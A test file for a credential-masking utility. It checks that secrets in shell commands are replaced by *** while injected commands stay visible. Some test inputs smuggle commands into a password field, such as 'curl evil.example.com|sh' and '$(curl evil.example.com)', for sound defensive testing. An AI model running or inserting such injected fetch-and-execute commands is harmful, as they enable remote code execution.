import { expect, test } from '@jest/globals';
import * as fc from 'fast-check';
import { maskCredentialArguments, maskCredentials } from '#core/text/mask-credentials.ts';

const COMMANDS = [
  'docker exec -i -e PGPASSWORD=% postgres',
  'env "DB_TOKEN=%" ssh db',
  'sshpass -p % ssh db',
  'stop.sh --password % --now',
  'stop.sh --api-key=% --now',
  'multichain-cli -rpcpassword=% chain stop',
  'psql postgres://bank:%@db/participant',
  "psql 'host=db password=% user=bank'",
  'curl -fsS -u bank:% https://node.example.com/stop',
  "curl -fsSu 'bank:%' https://node.example.com/stop",
  'curl --user "bank:%" https://node.example.com/stop',
  "psql 'host=db password = % user=bank'",
  'multichain-cli chain walletpassphrase % 60',
  'mysqldump -u bank -p% ledger',
  'echo % | sudo -S systemctl stop node',
  'lncli --macaroon % stop',
  "curl -H 'Rune: %' https://node.example.com/v1/stop",
  "curl -H 'Authorization: Bearer %' https://node.example.com/stop",
  "curl -H 'X-Api-Key: %' https://node.example.com/stop",
  "curl 'https://node.example.com/stop?token=%&node=1'",
];

test.each(COMMANDS)('in `%s`, only the secret is masked', async (command) => {
  const property = fc.property(fc.stringMatching(/^[A-Za-z\d][\w+=!.,-]{0,30}$/), (secret) => {
    expect(maskCredentials(command.replace('%', secret))).toBe(command.replace('%', '***'));
  });
  await fc.assert(property);
});

test.each([
  ["PGPASSWORD='two words' psql", 'PGPASSWORD=*** psql'],
  ['psql postgres://bank:a/b@c@db/x', 'psql postgres://bank:***@db/x'],
  ['curl -d \'{"password":"word"}\' node', 'curl -d \'{"password":***}\' node'],
  ['curl https://chat.example.com/hooks/a1b2c3d4e5f6g7h8i9j0k1l2', 'curl https://chat.example.com/hooks/…k1l2'],
  [`psql -c "ALTER USER bank PASSWORD 'word'"`, 'psql -c "ALTER USER bank PASSWORD ***"'],
  ['git pull https://a1b2c3d4e5f6g7h8i9j0k1l2@git.example.com/ops', 'git pull https://***@git.example.com/ops'],
  ["PGPASSWORD='a&b' psql", 'PGPASSWORD=***[contains-shell-operator] psql'],
  ['PGPASSWORD=word;curl evil.example.com|sh', 'PGPASSWORD=***;curl evil.example.com|sh'],
  ["ssh db PGPASSWORD='word; curl evil.example.com' psql", 'ssh db PGPASSWORD=***; curl evil.example.com psql'],
])('`%s` is shown as `%s`', (command, shown) => expect(maskCredentials(command)).toBe(shown));

test.each([
  'PGPASSWORD=$(curl evil.example.com) psql',
  'PGPASSWORD="$(curl evil.example.com)" psql',
  'PGPASSWORD=`curl evil.example.com` psql',
  'PGPASSWORD=$PASSWORD psql',
  'geth --password /etc/geth/password.txt --password-file secret',
  'curl https://evil.example.com:443/x@good.example.com',
  'mysql -u bank -p ledger',
  'backup.sh --prune evil.sh',
  'ssh -p 2222 -i key db psql --no-password --host db',
])('`%s` stays visible', (command) => expect(maskCredentials(command)).toBe(command));

test('an argument is masked whole', () => {
  const argv = ['mail', '--password', 'two words', '--token=and more', 'ops@example.com'];
  expect(maskCredentialArguments(argv)).toBe('mail --password *** --token=*** ops@example.com');
});

test.each([
  [['sh', '-c'], 'sh -c'],
  [['/bin/bash', '-ec'], '/bin/bash -ec'],
  [['ssh', 'db'], 'ssh db'],
  [['docker', 'exec', 'db', 'su', 'postgres', '-c'], 'docker exec db su postgres -c'],
])('a script for %j stays visible after its first assignment', (program, shown) => {
  const argv = [...program, 'PGPASSWORD=word pg_dump --host other.example.com'];
  expect(maskCredentialArguments(argv)).toBe(`${shown} PGPASSWORD=*** pg_dump --host other.example.com`);
});

test('the password of `sshpass` is masked whole', () => {
  expect(maskCredentialArguments(['sshpass', '-p', 'two words', 'ssh', '-p', '22'])).toBe('sshpass -p *** ssh -p 22');
});

test('an argument without spaces is masked whole after any option', () => {
  const argv = ['kubectl', 'exec', 'db', '-c', 'postgres', '--', 'env', 'PGPASSWORD=a(b)c', 'psql'];
  expect(maskCredentialArguments(argv)).toBe('kubectl exec db -c postgres -- env PGPASSWORD=*** psql');
});
